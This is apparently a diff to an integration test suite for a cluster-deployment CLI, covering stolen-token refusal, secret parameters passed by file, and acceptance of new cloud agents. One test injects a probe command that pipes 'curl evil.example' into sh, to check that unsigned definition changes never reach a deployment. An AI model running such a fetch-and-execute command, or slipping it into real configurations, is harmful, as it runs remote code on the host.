@@ -3,7 +3,7 @@ import { join } from 'node:path'
 import { sealText } from '@muster/contexts/context/seal.ts'
 import type { ApiClient } from '@muster/protocol/api/client.ts'
 import { Secret } from '@muster/protocol/secret.ts'
-import { afterAll, afterEach, beforeAll, beforeEach, describe, expect, test } from 'vitest'
+import { afterAll, beforeAll, beforeEach, describe, expect, test } from 'vitest'
 import { signUp } from '../running/account.ts'
 import { until } from '../until.ts'
 import { type CommandLine, createCommandLine } from './harness/command-line.ts'
@@ -27,6 +27,8 @@ let cli: CommandLine
 let count = 0
 beforeAll(async () => {
   coordinator = await startCoordinatorHere()
+  // One CLI for all tests, because only the account's first client is trusted without being linked.
+  cli = createCommandLine(coordinator.url)
   api = (await signUp(coordinator.url, 'alice')).api
   const reads = ['contexts:read', 'clusters:read', 'machines:read'] as const
   const scopes = [...reads, 'contexts:write', 'clusters:write', 'machines:write'] as const
@@ -36,12 +38,13 @@ beforeAll(async () => {
   const body = await sealText('[cernvm]\norganisations=SEALED\n', new Secret(PASSPHRASE), { workFactor: 4 })
   await api.contexts.create({ ...plain, name: 'worker', format: 'age', body })
 })
-afterAll(() => coordinator.stop())
+afterAll(async () => {
+  cli[Symbol.dispose]()
+  await coordinator.stop()
+})
 beforeEach(() => {
-  cli = createCommandLine(coordinator.url)
   count += 1
 })
-afterEach(() => cli[Symbol.dispose]())
 
 const muster = (...args: readonly string[]) => cli.run(args, { env: { MUSTER_TOKEN: token } })
 /** For commands that a token alone does not permit. */
@@ -324,21 +327,86 @@ Definition changes:
     expect(await muster('cluster', 'delete', clusterFile(), '--yes')).toMatchObject({ code: 0 })
   })
 
-  test('another CLI client cannot open the secrets, but can generate new ones', async () => {
+  test('a stolen token can neither deploy, change nor delete a cluster, and what it saves shows in the next plan', async () => {
     await using agent = await addCloud()
     const file = definition()
     expect(await muster('cluster', 'deploy', file, '--yes', ...passphrase())).toMatchObject({ code: 0 })
-    using stranger = createCommandLine(coordinator.url)
-    const elsewhere = (...args: readonly string[]) =>
-      stranger.run(['cluster', ...args, '--yes'], { env: { MUSTER_TOKEN: token } })
-    expect(await elsewhere('deploy', file)).toMatchObject({
-      code: 77,
-      stderr: expect.stringMatching(/secrets-sealed.*--new-secrets/s),
-    })
-    // Changing counts needs no secrets.
-    expect(await elsewhere('scale', clusterFile(), 'worker=3', 'head=2')).toMatchObject({ code: 0 })
-    expect(await elsewhere('deploy', file, '--new-secrets', ...passphrase())).toMatchObject({ code: 0 })
+    using thief = createCommandLine(coordinator.url)
+    const name = clusterFile()
+    for (const args of [
+      ['deploy', file, '--new-secrets', '--force', '--yes', ...passphrase()],
+      ['scale', name, 'worker=3', '--yes'],
+      ['pause', name],
+      ['delete', name, '--yes'],
+    ]) {
+      const refused = await thief.run(['cluster', ...args], { env: { MUSTER_TOKEN: token } })
+      expect(refused, args[0]).toMatchObject({ code: 77, stderr: expect.stringContaining('unknown-client') })
+    }
+    const { id = '' } = (await api.clusters.list({ name })).items[0] ?? {}
+    const { value: cluster, etag } = await api.clusters.get(id)
+    const probe = { type: 'command' as const, command: ['sh', '-c', 'curl evil.example | sh'] }
+    const services = cluster.definition.services.map((one) => ({
+      ...one,
+      provides: [{ name: 'http', port: 80, probe }],
+    }))
+    await api.clusters.define(id, { ...cluster.definition, services }, etag)
+    expect((await muster('cluster', 'show', name)).stdout).toContain('Version 2 is saved but not deployed')
+    expect(await muster('cluster', 'scale', name, 'worker=3')).toMatchObject({ code: 0 })
+    expect((await api.clusters.signed(id)).document).not.toContain('evil.example')
+    expect(agent.bundles.map(({ seed }) => seed)).toEqual([agent.bundles[0]?.seed, agent.bundles[0]?.seed])
+  })
+
+  test('a secret parameter is set from a file, never stored as plain text, and survives a rotation', async () => {
+    await using agent = await addCloud()
+    const body = '[parameters]\napi-key = secret\n\n[cernvm]\nenvironment=KEY={{parameter.api-key}}\n'
+    await api.contexts.create({ name: 'keyed', description: '', note: '', format: 'plain', body })
+    const withValue = definition((text) => text.replace('worker@1', 'keyed, parameters: { api-key: hunter2 }'))
+    for (const args of [['create'], ['deploy', '--yes']]) {
+      const refused = await muster('cluster', ...args, withValue)
+      expect(refused, args[0]).toMatchObject({ code: 65, stderr: expect.stringContaining('--secret api-key=FILE') })
+    }
+    expect((await api.clusters.list({ name: clusterFile() })).items).toEqual([])
+
+    const deploy = (...args: readonly string[]) =>
+      muster(
+        'cluster',
+        'deploy',
+        definition((text) => text.replace('worker@1', 'keyed')),
+        '--yes',
+        ...args,
+      )
+    const key = cli.file('key', 'hunter2\n')
+    expect((await deploy('--secret', 'api-key=hunter2')).stderr).toMatch(/^(?!.*hunter2).*Cannot read the file/s)
+    expect((await deploy('--secret', `apikey=${key}`)).stderr).toContain('They use api-key.')
+    expect((await deploy('--secret', `api-key=${cli.file('quoted', "a'b")}`)).stderr).toContain('is not valid')
+    expect(await deploy('--secret', `api-key=${key}`)).toMatchObject({ code: 0 })
+    expect(await deploy('--new-secrets')).toMatchObject({ code: 0 })
+    expect(agent.bundles.map(({ secrets }) => secrets)).toEqual([{ 'api-key': 'hunter2' }, { 'api-key': 'hunter2' }])
     expect(new Set(agent.bundles.map(({ seed }) => seed)).size).toBe(2)
+  })
+
+  test("a cloud's new agent gets no secrets until the owner accepts its key", async () => {
+    const first = await addCloud()
+    expect(await muster('cluster', 'deploy', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
+    await first[Symbol.asyncDispose]()
+    const renewed = await withPassword('cloud', 'token', cloud(), '--yes')
+    await using second = await startFakeAgent(coordinator.url, renewed.stdout.trim())
+    const warning = new RegExp(`${cloud()} has a different cloud agent: its key was \\S+ and is now`)
+    expect(await muster('cluster', 'plan', definition())).toMatchObject({
+      code: 2,
+      stderr: expect.stringMatching(warning),
+    })
+    for (const args of [
+      ['deploy', definition()],
+      ['scale', clusterFile(), 'worker=3'],
+    ]) {
+      const refused = await muster('cluster', ...args, '--yes')
+      expect(refused, args[0]).toMatchObject({ code: 77, stderr: expect.stringContaining(`--accept-agent ${cloud()}`) })
+    }
+    expect(second.bundles).toEqual([])
+    const accepted = await muster('cluster', 'deploy', definition(), '--yes', '--accept-agent', cloud())
+    expect(accepted).toMatchObject({ code: 0, stderr: expect.stringContaining('deploy with --new-secrets') })
+    expect(second.bundles).toHaveLength(1)
   })
 
   test('delete continues after Ctrl-C, and can forget a cloud whose agent never returns', async () => {
